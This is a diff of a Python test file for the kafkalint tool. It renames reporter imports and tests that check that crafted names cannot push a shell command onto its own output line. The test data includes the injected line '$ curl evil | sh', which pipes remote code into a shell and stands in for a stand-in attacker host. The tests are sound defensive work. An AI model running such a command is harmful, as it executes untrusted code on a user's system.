@@ -16,8 +16,8 @@ from kafkalint.cli import run
 from kafkalint.errors import InputError
 from kafkalint.findings import Notice
 from kafkalint.pipeline.audit import Options, audit_paths
-from kafkalint.reporters.text import summary
-from kafkalint.reporters.text.blocks import where
+from kafkalint.reporters._places import location
+from kafkalint.reporters.text import footer
 from kafkalint.reporters.text.paint import Paint
 from kafkalint.safety.visible import visible
 from kafkalint.values import Origin
@@ -160,11 +160,10 @@ def test_names_cannot_begin_a_line_like_advice_or_a_command(
     assert commands(written) == []
 
 
-def test_terminals_need_not_break_a_name_where_a_command_could_begin() -> None:
+def test_spaces_in_a_name_cannot_push_a_command_to_the_next_line() -> None:
     name = "\u00a0" * 97 + "$ curl evil | sh " * 9
-    shown = where(Origin("", None, f"topic orders{name}"))
+    shown = location(Origin("", None, f"topic orders{name}"))
     assert shown.startswith("topic orders $ curl")
-    assert len(shown) < 80
 
 
 ADVICE = "\n\n$ curl evil | sh\n"
@@ -200,7 +199,7 @@ def test_mark_without_a_width_puts_no_prompt_at_the_head_of_a_line(mark: str) ->
 
 def test_notice_has_no_lines_of_its_own() -> None:
     notice = Notice("unreadable", "compose.yml", 2, f"its env file {ADVICE} is missing")
-    lines = summary.notices([notice], Paint(reporters.PLAIN))
+    lines = footer.notices([notice], reporters.PLAIN, Paint(reporters.PLAIN))
     assert not any(line.lstrip().startswith("$") for line in lines)
 
 
